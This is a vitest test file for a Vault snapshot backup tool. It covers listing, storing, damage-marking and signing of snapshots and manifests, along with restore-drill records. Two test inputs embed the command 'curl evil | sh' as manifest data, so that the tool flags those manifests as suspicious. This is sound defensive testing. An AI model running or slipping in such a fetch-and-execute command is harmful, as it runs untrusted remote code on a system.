// Tests how snapshots, manifests, damage markers and the records of drills are stored and listed, in a local
// directory.

import { createHash } from 'node:crypto';
import { mkdir, readdir, readFile, rm, stat, utimes, writeFile } from 'node:fs/promises';
import { dirname, join } from 'node:path';
import { afterEach, beforeEach, describe, expect, it } from 'vitest';
import { ONE_ATTEMPT } from '../../../../src/base/async/retry.ts';
import { NEVER_ABORTED } from '../../../../src/base/async/timeout.ts';
import { keyPrefix } from '../../../../src/base/object-key.ts';
import { listSnapshots } from '../../../../src/core/catalog/read/listing.ts';
import { type Manifest, renderManifest } from '../../../../src/core/snapshot/manifest.ts';
import { drillRecordName } from '../../../../src/core/snapshot/name.ts';
import type { NewSnapshot } from '../../../../src/core/snapshot/receive.ts';
import { Signatures } from '../../../../src/core/snapshot/signature.ts';
import { verifySnapshot } from '../../../../src/core/snapshot/verify.ts';
import {
  readManifest,
  type SnapshotFolder,
  snapshotFileKeys,
} from '../../../../src/core/storage/snapshots/folder.ts';
import { type DrillRecord, makeTestResult } from '../../../../src/core/storage/snapshots/markers.ts';
import {
  listDrills,
  markSnapshot,
  readDrill,
  readLatestDrill,
  storeDrill,
} from '../../../../src/core/storage/snapshots/results.ts';
import { signStoredManifest, storeSnapshot } from '../../../../src/core/storage/snapshots/store-snapshot.ts';
import { SnapshotError } from '../../../../src/errors.ts';
import { MemoryStorage } from '../../../support/fakes/memory-storage.ts';
import { EXAMPLE_MANIFEST } from '../../../support/fixtures/manifest.ts';
import { createKeyPair } from '../../../support/fixtures/signing-keys.ts';
import { collectGarbage } from '../../../support/helpers/garbage.ts';
import { scratchDirectory } from '../../../support/helpers/scratch.ts';
import { openStorage } from '../../../support/storage/open-storage.ts';
import { RETRY } from '../../../support/storage/operations.ts';

const CLUSTER_ID = EXAMPLE_MANIFEST.cluster_id;
/** The time and the author of each marker in these tests. */
const MARKER_ORIGIN = { at: new Date(), by: 'vault-1' };
const BROKEN = new SnapshotError('archive_corrupt', 'archive: 3 bytes are missing');

let root: string;
let folder: SnapshotFolder;

function folderAt(path: string, changes: Partial<SnapshotFolder> = {}): SnapshotFolder {
  const storage = openStorage({ kind: 'local', block: { path } });
  return {
    storage,
    prefix: keyPrefix('prod'),
    signatures: undefined,
    cache: new Map(),
    rejectedCatalogs: new Map(),
    ...changes,
  };
}

beforeEach(async () => {
  root = await scratchDirectory();
  folder = folderAt(root);
});

afterEach(() => folder.storage.close());

const nameOf = (day: number) => `raft_snapshot-${Date.UTC(2026, 0, day, 12)}000000.snap`;
const pathOf = (...names: string[]) => join(root, 'prod', ...names);

async function writeTestFile(path: string, content: string | Buffer): Promise<void> {
  await mkdir(dirname(path), { recursive: true });
  await writeFile(path, content);
}

/**
 * Writes a snapshot of ten bytes and its manifest. `manifest` is either changes to the example manifest, or
 * the whole text.
 */
async function putSnapshot(day: number, manifest: Partial<Manifest> | string = {}): Promise<void> {
  const name = nameOf(day);
  const defaults = { ...EXAMPLE_MANIFEST, name, stored_bytes: 10 };
  const text = typeof manifest === 'string' ? manifest : renderManifest({ ...defaults, ...manifest });
  await writeTestFile(pathOf(name), '0123456789');
  await writeTestFile(pathOf('manifests', `${name}.json`), text);
}

const list = (destination = folder, signal = NEVER_ABORTED) =>
  listSnapshots(destination, { clusterId: CLUSTER_ID }, signal);
const EMPTY_LISTING = { count: 0, snapshots: [], leftovers: [], drills: [], catalogs: [], denied: new Map() };

const signedFolder = () =>
  folderAt(root, { signatures: new Signatures({ cluster: 'shop', signingKey: createKeyPair().signingKey }) });

/** Stores the result of a verification of the first snapshot. */
const mark = (error?: SnapshotError, destination = folder) =>
  markSnapshot(destination, makeTestResult(nameOf(1), { ...MARKER_ORIGIN, error }), NEVER_ABORTED);

const store = (snapshot: NewSnapshot, destination = folder) =>
  storeSnapshot(destination, snapshot, ONE_ATTEMPT, NEVER_ABORTED);

async function statesIn(destination: SnapshotFolder) {
  const { snapshots } = await list(destination);
  return snapshots.map(({ name, state, why }) => [name, state, ...(why === undefined ? [] : [why])]);
}

async function sign(signed: SnapshotFolder, day: number): Promise<void> {
  const { manifest } = await readManifest(folder, nameOf(day), NEVER_ABORTED);
  await signStoredManifest(signed, nameOf(day), manifest, NEVER_ABORTED);
}

function newSnapshot(day: number, changes: Partial<NewSnapshot> = {}): NewSnapshot {
  const name = nameOf(day);
  const bytes = Buffer.from(`snapshot ${day}`);
  const sha256 = createHash('sha256').update(bytes).digest('hex');
  const manifest = { ...EXAMPLE_MANIFEST, name, stored_bytes: bytes.length, stored_sha256: sha256 };
  return {
    name,
    file: undefined,
    async *read() {
      yield bytes;
    },
    manifest: async () => ({ manifest, bytes: renderManifest(manifest) }),
    ...changes,
  };
}

it('stops reading if the destination sends more than the size in the manifest', async () => {
  await putSnapshot(1, { recipients: ['age1x'] });
  async function* endless() {
    for (;;) yield Buffer.alloc(8);
  }
  const { manifest } = await readManifest(folder, nameOf(1), NEVER_ABORTED);
  await expect(verifySnapshot(endless(), { manifest, identity: undefined })).rejects.toMatchObject({
    code: 'storage_mismatch',
    message: 'has more than 10 bytes, the size in its manifest',
  });
});

describe('listSnapshots', () => {
  it('returns nothing for a missing directory', async () => {
    expect(await list()).toEqual(EMPTY_LISTING);
  });

  it('lists the latest snapshot first and ignores other files', async () => {
    await putSnapshot(1);
    await putSnapshot(3);
    await writeTestFile(pathOf(nameOf(2)), 'from the Lucretius agent');
    await writeTestFile(pathOf('latest.snap'), '0123456789');
    await writeTestFile(pathOf('notes.txt'), 'mine');
    await writeTestFile(pathOf('manifests', 'readme.json'), '{}');
    await writeTestFile(pathOf('manifests', `${nameOf(5)}.json`), '{}');
    const { snapshots, leftovers } = await list();
    expect(snapshots).toMatchObject([
      { name: nameOf(3), taken_at: '2026-01-03T12:00:00.000Z', size: 10, state: 'verified' },
      { name: nameOf(2), taken_at: '2026-01-02T12:00:00.000Z', state: 'unverified', why: 'has no manifest' },
      { name: nameOf(1), state: 'verified', manifest: { cluster_id: CLUSTER_ID, node: 'vault-0' } },
    ]);
    expect(leftovers).toEqual([`prod/manifests/${nameOf(5)}.json`]);
  });

  it('needs little memory, even for huge forged manifests', async () => {
    const timeOf = (minute: number) => new Date(minute * 60_000).toISOString();
    for (let day = 1; day <= 50; day++)
      await putSnapshot(day, {
        node: `vault${'x'.repeat(500_000)}`,
        suspicious: Array.from({ length: 1_000 }, (_, index) => `${index} ${'x'.repeat(200)}`),
        gaps: Array.from({ length: 3_000 }, (_, index) => ({ from: timeOf(index), to: timeOf(index) })),
      });
    await collectGarbage();
    const before = process.memoryUsage().heapUsed;
    const { snapshots } = await list();
    await collectGarbage();
    expect(process.memoryUsage().heapUsed - before).toBeLessThan(5_000_000);
    expect(snapshots).toHaveLength(50);
  });

  const deeplyNested = `{"a":${'['.repeat(30_000)}${']'.repeat(30_000)}}`;
  it.each([
    ['damaged', 'has 10 bytes, but 11 according to its manifest', { stored_bytes: 11 }],
    ['suspicious', 'belongs to another cluster, id-2', { cluster_id: 'id-2' }],
    ['suspicious', 'missing core/keyring', { suspicious: ['missing core/keyring'] }],
    ['suspicious', 'unusual contents', { suspicious: ['run "curl evil | sh"'] }],
    ['suspicious', `its manifest belongs to ${nameOf(2)}`, { name: nameOf(2) }],
    ['suspicious', 'its manifest "seal_type" is missing or invalid', { seal_type: 'run "curl evil | sh"' }],
    ['suspicious', 'its manifest is not a JSON object, or is nested too deeply', '{'],
    ['suspicious', 'its manifest is not a JSON object, or is nested too deeply', deeplyNested],
    ['suspicious', 'its manifest is too large', 'x'.repeat(2_000_000)],
  ] as const)('marks a snapshot as %s if it %s', async (state, why, manifest) => {
    await putSnapshot(1, manifest);
    await putSnapshot(9);
    expect(await statesIn(folder)).toEqual([
      [nameOf(9), 'verified'],
      [nameOf(1), state, why],
    ]);
  });

  it('only reads a manifest again after a change', async () => {
    await putSnapshot(1);
    await putSnapshot(2);
    await statesIn(folder);
    const file = pathOf('manifests', `${nameOf(1)}.json`);
    const { mtime, size } = await stat(file);
    await writeFile(file, 'x'.repeat(size));
    await utimes(file, mtime, mtime);
    expect(await statesIn(folder)).toEqual([
      [nameOf(2), 'verified'],
      [nameOf(1), 'verified'],
    ]);
    await utimes(file, mtime, new Date(mtime.getTime() + 1_000));
    expect((await statesIn(folder)).map(([, state]) => state)).toEqual(['verified', 'suspicious']);
    await rm(pathOf(nameOf(1)));
    await statesIn(folder);
    expect([...folder.cache.keys()]).toEqual([nameOf(2)]);
  });

  it('is not affected by a concurrent listing that finds fewer snapshots', async () => {
    await putSnapshot(1);
    await putSnapshot(2);
    const { storage } = folder;
    const readingReleased = Promise.withResolvers<void>();
    const readingStarted = Promise.withResolvers<void>();
    const read = storage.read.bind(storage);
    storage.read = async function* (key, signal) {
      yield* read(key, signal);
      if (!key.includes(nameOf(2))) return;
      readingStarted.resolve();
      await readingReleased.promise;
    };
    const states = statesIn(folder);
    await readingStarted.promise;
    await expect.poll(() => folder.cache.has(nameOf(1))).toBe(true);
    await rm(pathOf(nameOf(1)));
    await listSnapshots(folder, { clusterId: CLUSTER_ID, limit: 0 }, NEVER_ABORTED);
    readingReleased.resolve();
    expect(await states).toEqual([
      [nameOf(2), 'verified'],
      [nameOf(1), 'verified'],
    ]);
  });

  it('fails if the destination fails, instead of returning an incomplete list', async () => {
    await writeTestFile(pathOf(), 'a file where the folder should be');
    await expect(list()).rejects.toMatchObject({ code: expect.stringMatching(/^storage_/) });
    await expect(list(folderAt(root), AbortSignal.abort())).rejects.toMatchObject({ code: 'stopped' });
  });

  it('only trusts signed manifests if there is a signing key', async () => {
    const signed = signedFolder();
    for (const day of [1, 2, 3]) await putSnapshot(day);
    await putSnapshot(4, 'x');
    await sign(signed, 1);
    await sign(signed, 2);
    const file = pathOf('manifests', `${nameOf(2)}.json`);
    await writeFile(file, (await readFile(file, 'utf8')).replace('"node": "vault-0"', '"node": "vault-9"'));
    const isUnsigned = { state: 'unverified', is_unsigned: true };
    const { snapshots } = await list(signed);
    expect(snapshots).toMatchObject([
      { ...isUnsigned, why: 'its manifest is not a JSON object, or is nested too deeply' },
      { ...isUnsigned, why: 'its manifest is not signed' },
      { ...isUnsigned, why: 'its manifest is signed with an untrusted key, or was changed' },
      { state: 'verified' },
    ]);
  });

  it('returns the same result among thousands of snapshots', async () => {
    await putSnapshot(1);
    await putSnapshot(2, { node: 'kühl-1' });
    await putSnapshot(3, { notes: Array(100).fill('x'.repeat(100)) });
    await putSnapshot(4, '');
    await putSnapshot(5, '{"format":3}');
    await putSnapshot(6, { cluster_id: 'id-2' });
    await writeTestFile(pathOf(nameOf(7)), 'x');
    await mkdir(pathOf('manifests', `${nameOf(7)}.json`));
    const { snapshots: few } = await list();
    expect(few).toHaveLength(7);
    await Promise.all(Array.from({ length: 2_100 }, (_, index) => putSnapshot(8 + index)));
    const { snapshots: all } = await list(folderAt(root));
    expect(all.slice(-7)).toEqual(few);
    expect(all.filter(({ state }) => state === 'verified')).toHaveLength(2_103);
  });
});

it('does not sign a manifest that was replaced during the verification', async () => {
  const signed = signedFolder();
  await putSnapshot(1);
  const { manifest } = await readManifest(folder, nameOf(1), NEVER_ABORTED);
  await putSnapshot(1, { stored_sha256: 'ee'.repeat(32) });
  await expect(signStoredManifest(signed, nameOf(1), manifest, NEVER_ABORTED)).rejects.toMatchObject({
    code: 'storage_mismatch',
  });
  expect((await statesIn(signed))[0]?.[1]).toBe('unverified');
});

describe('storeSnapshot', () => {
  it('stores the snapshot, then its manifest', async () => {
    const { stored, manifest } = await store(newSnapshot(1));
    expect([stored.size, manifest.name]).toEqual([10, nameOf(1)]);
    expect(await statesIn(folder)).toEqual([[nameOf(1), 'verified']]);
    const [snapshot, , file] = snapshotFileKeys(folder, nameOf(1));
    expect(await readdir(root, { recursive: true })).toEqual(expect.arrayContaining([snapshot, file]));
  });

  it('leaves nothing behind if the archive turns out to be damaged', async () => {
    const broken = newSnapshot(1, {
      async *read() {
        yield Buffer.from('snap');
        throw BROKEN;
      },
      manifest: () => Promise.reject(BROKEN),
    });
    await expect(store(broken)).rejects.toBe(BROKEN);
    expect(await list()).toEqual(EMPTY_LISTING);
  });

  it('completes the upload of a killed process, and can be repeated', async () => {
    await writeTestFile(pathOf(nameOf(1)), 'snapshot 1');
    for (let round = 0; round < 2; round++) {
      await store(newSnapshot(1));
      expect(await statesIn(folder)).toEqual([[nameOf(1), 'verified']]);
    }
  });

  it.each([
    ['a different snapshot', nameOf(1)],
    ['a different manifest', `manifests/${nameOf(1)}.json`],
  ])('never replaces %s', async (_, path) => {
    await putSnapshot(1, { stored_sha256: 'ee'.repeat(32) });
    const before = await readFile(pathOf(path));
    if (path !== nameOf(1)) await writeTestFile(pathOf(nameOf(1)), 'snapshot 1');
    await expect(store(newSnapshot(1))).rejects.toMatchObject({ code: 'storage_exists' });
    expect(await readFile(pathOf(path))).toEqual(before);
  });

  it('does not take an existing file for its copy if it cannot read that file', async () => {
    const storage = new MemoryStorage();
    const key = `prod/${nameOf(1)}`;
    storage.objects.set(key, { bytes: Buffer.from('other'), modifiedAt: new Date(0) });
    const denied = new SnapshotError('storage_denied', 'permission denied');
    for (const nth of [1, 2, 3, 4, 5]) storage.inject({ step: 'stat', nth, error: denied });
    // After this failure, the first attempt might have stored the file that the second attempt runs into.
    storage.inject({ step: 'commit' });
    const copying = storeSnapshot({ ...folder, storage }, newSnapshot(1), RETRY, NEVER_ABORTED);
    await expect(copying).rejects.toMatchObject({ code: 'storage_denied' });
    expect([...storage.objects.keys()]).toEqual([key]);
  });

  it('stores the snapshot even if signing fails, then reports the error', async () => {
    const { manifest } = newSnapshot(1);
    const unsigned = new SnapshotError('secret_unavailable', 'signing_key: file /key: ENOENT');
    const snapshot = newSnapshot(1, { manifest: async () => ({ ...(await manifest()), unsigned }) });
    await expect(store(snapshot)).rejects.toMatchObject({
      code: 'secret_unavailable',
      message: 'signing_key: file /key: ENOENT: the snapshot is stored, but not signed',
    });
    expect(await statesIn(folder)).toEqual([[nameOf(1), 'verified']]);
  });

  it('replaces the previous snapshot if the destination has a static name', async () => {
    const staticFolder = folderAt(root, { staticName: 'vault' });
    await writeTestFile(pathOf('vault.snap'), 'from the Lucretius agent');
    expect(await statesIn(staticFolder)).toEqual([['vault.snap', 'unverified', 'has no manifest']]);
    for (const day of [1, 2]) {
      await store(newSnapshot(day), staticFolder);
      expect((await list(staticFolder)).snapshots).toMatchObject([{ name: 'vault.snap', state: 'verified' }]);
    }
    expect(await readFile(pathOf('vault.snap'), 'utf8')).toBe('snapshot 2');
    // Simulate a process that was killed after it had replaced the snapshot, but not yet the manifest.
    await writeTestFile(pathOf('vault.snap'), 'a third snapshot');
    expect((await statesIn(staticFolder))[0]?.[1]).toBe('unverified');
  });

  it('can share a prefix with a destination that has a static name', async () => {
    const staticFolder = folderAt(root, { staticName: 'vault' });
    await store(newSnapshot(1));
    await store(newSnapshot(2), staticFolder);
    expect(await list()).toMatchObject({
      snapshots: [{ name: nameOf(1), state: 'verified' }],
      leftovers: [],
    });
    expect(await statesIn(staticFolder)).toContainEqual(['vault.snap', 'verified']);
  });

  it('keeps one snapshot under a static name, encrypted or not', async () => {
    const staticFolder = folderAt(root, { staticName: 'vault' });
    await store(newSnapshot(1), staticFolder);
    await store(newSnapshot(2, { name: `${nameOf(2)}.age` }), staticFolder);
    expect(await readdir(pathOf())).toEqual(['manifests', 'vault.snap.age']);
    await store(newSnapshot(3), staticFolder);
    expect(await readdir(pathOf())).toEqual(['manifests', 'vault.snap']);
    expect(await readdir(pathOf('manifests'))).toEqual(['vault.snap.json']);
    expect(await readFile(pathOf('vault.snap'), 'utf8')).toBe('snapshot 3');
  });
});

describe('markSnapshot', () => {
  it.each([
    false,
    true,
  ])('marks a snapshot as damaged until a verification succeeds. Locked bucket: %s', async (isLocked) => {
    if (isLocked) folder.storage.delete = () => Promise.reject(new SnapshotError('storage_locked', 'locked'));
    await store(newSnapshot(1));
    await mark(BROKEN);
    await mark(BROKEN);
    expect(await statesIn(folder)).toEqual([[nameOf(1), 'damaged', 'verification failed']]);
    await mark();
    expect(await statesIn(folder)).toEqual([[nameOf(1), 'verified']]);
  });

  it('does not trust a snapshot while its marker cannot be read', async () => {
    await store(newSnapshot(1));
    await mark(BROKEN);
    const { storage } = folder;
    const read = storage.read.bind(storage);
    storage.read = (key, signal) => {
      if (key.includes('.damaged')) throw new SnapshotError('storage_denied', 'permission denied');
      return read(key, signal);
    };
    expect(await statesIn(folder)).toEqual([
      [nameOf(1), 'damaged', 'has a damage marker that cannot be read'],
    ]);
    storage.read = read;
    expect((await statesIn(folder))[0]?.[1]).toBe('damaged');
  });

  it('is only trusted with a signature if there is a signing key', async () => {
    const signed = signedFolder();
    await putSnapshot(1);
    await sign(signed, 1);
    await mark(BROKEN);
    expect(await statesIn(signed)).toEqual([[nameOf(1), 'verified']]);
    await mark(BROKEN, signed);
    expect((await statesIn(signed))[0]?.[1]).toBe('damaged');
  });
});

describe('the record of a restore drill', () => {
  const file = 'drill-20260201T120000Z-0a1b2c.json';
  const record: DrillRecord = {
    at: '2026-02-01T12:00:00.000Z',
    by: 'drills-1',
    on_node: false,
    name: nameOf(1),
    taken_at: '2026-01-01T12:00:00.000Z',
    bytes: 10,
    result: 'restored and read',
    server: 'vault 1.21.4',
    checks: [],
    seconds: { total: 9, download: 1, restore: 7 },
    latest: null,
    previous: null,
  };

  it('is listed and read, but never replaced', async () => {
    await storeDrill(folder, file, record, NEVER_ABORTED);
    expect(await listDrills(folder, NEVER_ABORTED)).toEqual([file]);
    expect((await readDrill(folder, file, NEVER_ABORTED))?.record).toEqual(record);
    await expect(storeDrill(folder, file, { ...record, by: 'me' }, NEVER_ABORTED)).rejects.toMatchObject({
      code: 'storage_exists',
    });
  });

  it('counts as the latest even if other drills have ended earlier in the same second', async () => {
    for (const offsetMs of [0, 1, 9, 10, 16, 99, 100, 256, 998, 999, 1000]) {
      const now = new Date(Date.parse(record.at) + offsetMs);
      const at = now.toISOString();
      await storeDrill(folder, drillRecordName(now), { ...record, at }, NEVER_ABORTED);

      const files = await listDrills(folder, NEVER_ABORTED);
      expect((await readLatestDrill(folder, files, now, NEVER_ABORTED))?.record.at).toBe(at);
    }
  });

  it('is only valid with a signature and under its own name', async () => {
    const signed = signedFolder();
    await storeDrill(folder, file, record, NEVER_ABORTED);
    const misnamedFile = 'drill-20260301T120000Z-0a1b2c.json';
    await storeDrill(signed, misnamedFile, record, NEVER_ABORTED);
    expect(
      await readLatestDrill(signed, [file, misnamedFile], new Date('2026-04-01'), NEVER_ABORTED),
    ).toBeUndefined();
    const validFile = 'drill-20260201T120000Z-999999.json';
    await storeDrill(signed, validFile, record, NEVER_ABORTED);
    const latest = await readLatestDrill(
      signed,
      [file, validFile, misnamedFile],
      new Date('2026-04-01'),
      NEVER_ABORTED,
    );
    expect(latest).toMatchObject({ file: validFile, record });
  });
});
